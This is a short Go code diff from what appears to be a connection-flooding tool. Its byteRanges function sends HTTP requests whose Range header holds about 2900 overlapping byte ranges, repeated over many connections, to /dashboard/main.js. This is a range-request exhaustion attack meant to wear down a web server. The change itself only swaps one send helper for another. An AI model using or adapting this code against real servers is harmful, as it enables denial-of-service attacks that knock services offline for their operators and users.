@@ -21,7 +21,7 @@ const (
 func byteRanges(ctx context.Context, s *stranger) {
 	ranges := "Range: bytes=" + strings.Repeat("0-0,", 2900) + "0-0\r\n"
 	s.besiege(ctx, byteRangesConnections, func(conn net.Conn) bool {
-		return keepAsking(ctx, conn, func() bool { return send(conn, "GET", "/dashboard/main.js", ranges) })
+		return keepAsking(ctx, conn, func() bool { return get(conn, "/dashboard/main.js", ranges) })
 	})
 }
 
